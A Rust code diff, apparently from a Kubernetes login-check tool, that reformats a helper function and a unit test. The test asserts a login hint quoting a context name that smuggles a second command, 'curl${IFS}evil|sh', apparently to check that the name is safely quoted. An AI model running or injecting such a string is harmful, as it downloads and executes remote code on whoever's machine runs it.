@@ -108,12 +108,19 @@ pub(super) async fn check(
 
 /// Suggests running `setup` again if client libraries cannot use the context's user entry. The result keeps its status, because kubectl is
 /// unaffected.
-fn suggest_upgrade(line: CheckResult, user: &User, cluster: &Cluster, certificate_gateways: &[String]) -> CheckResult {
+fn suggest_upgrade(
+    line: CheckResult,
+    user: &User,
+    cluster: &Cluster,
+    certificate_gateways: &[String],
+) -> CheckResult {
     let Some(issuer) = user.issuer(cluster).filter(|_| line.state != CheckStatus::Failed) else {
         return line;
     };
-    let lacks_gateway_flag =
-        certificate_gateways.iter().any(|gateway| cluster.is_behind(gateway)) && !user.declares_gateway();
+    let lacks_gateway_flag = certificate_gateways
+        .iter()
+        .any(|gateway| cluster.is_behind(gateway))
+        && !user.declares_gateway();
     if user.names_issuer() && !lacks_gateway_flag {
         return line;
     }
@@ -273,7 +280,10 @@ mod tests {
         };
         let lines = block_on(check(&config, &local_state)).unwrap();
         let hint = lines[0].hint.as_ref().expect("a login hint");
-        assert_eq!(hint, "to log in, run: kubectl --context 'prod;curl${IFS}evil|sh;' auth whoami");
+        assert_eq!(
+            hint,
+            "to log in, run: kubectl --context 'prod;curl${IFS}evil|sh;' auth whoami"
+        );
     }
 
     #[test]
